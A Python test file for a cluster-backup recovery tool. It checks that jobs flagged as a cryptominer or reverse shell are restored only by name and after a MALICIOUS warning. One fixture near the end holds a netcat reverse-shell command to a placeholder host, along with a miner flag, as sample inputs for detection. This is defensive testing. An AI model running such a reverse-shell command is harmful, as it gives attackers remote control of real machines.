"""A job that `triage` reports as a cryptominer or a reverse shell is written only by name, and after a warning."""

import json
from pathlib import Path

import pytest

import snapkit
from snapkit import Client
from snapkit.cli.output import echo
from snapkit.restore import recover as library
from snapkit.restore.objects.api_objects import ApiObject
from snapkit.restore.objects.suspicious_jobs import suspicion
from tests.cli import run

WEEK = Path(__file__).parents[3] / "data/nightly/intrusion"
BACKUP = WEEK / "wednesday.snap"
MINER = "jobs/default/metrics-agent"
WARNING = "default/metrics-agent looks MALICIOUS"


@pytest.fixture
def client(tmp_path, monkeypatch):
    """A cluster from which the miner was purged."""
    monkeypatch.chdir(tmp_path)
    with snapkit.serve(BACKUP) as cluster:
        monkeypatch.setenv("NOMAD_ADDR", cluster.address)
        monkeypatch.setenv("NOMAD_TOKEN", cluster.token)
        client = Client.from_env()
        client.delete("/v1/job/metrics-agent", purge="true")
        yield client


@pytest.mark.essential
@pytest.mark.parametrize("selection", [["--changed", "jobs"], ["jobs/*/*"]])
def test_a_selection_of_many_jobs_writes_only_the_others(client, selection):
    client.delete("/v1/job/web", namespace="shop", purge="true")
    arguments = ("recover", BACKUP, *selection, "--accept", "preflight.lock-out")
    assert run(*arguments, "--dry-run").status == 1
    ran = run(*arguments, "--confirm", client.address)
    assert (ran.status, WARNING in ran.err, f"select only {MINER}." in ran.err) == (2, True, True)
    assert (client.find("/v1/job/metrics-agent"), bool(client.find("/v1/job/web", namespace="shop"))) == (None, True)


def test_the_command_warns_before_it_writes_a_named_job(client, monkeypatch):
    arguments = ("recover", BACKUP, MINER)
    ran = run(*arguments, "--dry-run")
    assert (ran.status, ran.err.count("MALICIOUS"), WARNING in ran.err) == (0, 1, True)

    write = library.write

    def announced(*arguments):
        echo("WRITING", err=True)
        return write(*arguments)

    monkeypatch.setattr(library, "write", announced)
    ran = run(*arguments, "--confirm", client.address)
    assert (ran.status, ran.err.index(WARNING) < ran.err.index("WRITING")) == (0, True)
    assert run("recover", BACKUP, MINER, "--dry-run").err == ""


@pytest.mark.essential
def test_python_warns_before_it_writes(client):
    assert WARNING in snapkit.recover(client, BACKUP, [MINER], dry_run=True).warning
    with pytest.raises(UserWarning, match=WARNING):  # The tests turn warnings into errors.
        snapkit.recover(client, BACKUP, [MINER])
    assert client.find("/v1/job/metrics-agent") is None
    with pytest.warns(UserWarning, match=WARNING):
        assert snapkit.recover(client, BACKUP, [MINER]).steps["Result"].tolist() == ["written"]


def test_the_runbook_warns_in_its_plan_and_keeps_each_run_open(client):
    with snapkit.open(BACKUP) as backup:
        confirmation = backup.meta.cluster_id[:8]
    for is_missing in (True, False):
        runbook = snapkit.RecoverObjects(address=client.address, backup=BACKUP, confirm=confirmation, work="work")
        runbook.connect(), runbook.choose_backup(), runbook.list_missing()
        assert (WARNING in repr(runbook.plan([MINER]))) is is_missing
        runbook.recover(), runbook.check()
        assert sum(WARNING in task for task in runbook.finish().todo) == 1


def test_the_files_warn_about_exactly_the_jobs_that_triage_reports(tmp_path):
    findings = snapkit.triage(BACKUP).findings
    flagged = findings["Place"][findings["Title"].str.contains("cryptominer|shell to the network")].tolist()
    ran = run("recover", BACKUP, "jobs/*/*", "--to", tmp_path / "all", "--json")
    warned = [file["Key"] for file in json.loads(ran.out) if "MALICIOUS" in str(file["Notes"])]
    assert [f"jobs/{'/'.join(key)}" for key in warned] == flagged == [MINER]

    ran = run("recover", BACKUP, MINER, "--to", tmp_path / "one")
    assert (ran.status, WARNING in ran.err, ran.out.index(WARNING) < ran.out.index("\nnomad job run")) == (
        0,
        True,
        True,
    )


SHELL = {"TaskGroups": [{"Tasks": [{"Config": {"command": "nc", "args": ["example.com", "4444", "-e", "/bin/sh"]}}]}]}


@pytest.mark.parametrize(
    ("source", "warns"),
    [(json.dumps({"Job": SHELL}), True), ('args = ["--donate-level", "1"]', True), ("[]", False), ("job {}", False)],
)
def test_a_job_of_which_only_the_source_is_left_is_searched_too(source, warns):
    job = ApiObject("jobs", ("a", "b"), ("a", "b"), {}, submission={"Source": source}, needs_parsing=True)
    assert bool(suspicion(job, None)) is warns
